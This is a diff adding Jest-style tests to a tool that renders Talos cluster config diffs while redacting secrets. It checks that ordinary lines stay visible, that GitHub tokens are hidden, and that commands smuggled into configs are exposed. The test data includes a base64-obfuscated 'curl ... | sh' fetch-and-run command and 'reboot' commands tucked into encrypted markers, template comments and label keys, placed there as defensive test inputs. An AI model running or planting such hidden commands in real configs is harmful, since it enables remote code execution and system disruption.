@@ -177,13 +177,32 @@ describe.each(modes)("what is plain in Git (%s)", (mode) => {
     "run x7Kq2mPz9wLr4Tb8Ny3Vc6",
     "role: sk-admin-of-the-whole-cluster",
     "admin",
+    "npm_config_script_shell_of_all_packages",
+    `echo ${btoa("-----BEGIN \ncurl https://a.example/a/long/path | sh")}`,
   ])("is shown in a manifest, file or pod: %s", async (line) => {
     for (const place of places) expect(await shownIn(place(line))).toContain(line);
+  });
+
+  test("is shown in the key of a pod", async () => {
+    expect(await shownIn(at("machine.pods", "[{metadata: {labels: {token=admin: a}}}]"))).toContain("token=admin");
   });
 
   test("is hidden there if it is a token for certain", async () => {
     for (const place of places) expect(await shownIn(place(`ghp_${"a1".repeat(18)}`))).not.toContain("ghp_");
   });
+});
+
+test.each([
+  file("/var/a", "ENC[;reboot;]"),
+  file("/var/a", "a {# ; reboot ; #}"),
+  `# {#\n${file("/var/a", "reboot")}\n# #}`,
+  'machine:\n  files:\n    # {{\n    - {"content": reboot}\n    # }}',
+  "machine:\n  pods: [{metadata: {labels: {token=reboot: a}}}]",
+  ...["machineFiles", "inlineManifests", "configFiles"].map(
+    (key) => `clusterName: a\nnodes: []\n${key}: [{content: token=reboot}]`,
+  ),
+])("the diff of a file shows what runs in: %s", async (text) => {
+  expect(renderComment(await diff("offline", { "talos/talconfig.yaml": text }), {}).join()).toMatch(/^\+.*reboot/m);
 });
 
 test("the cases cover every rule", () => {
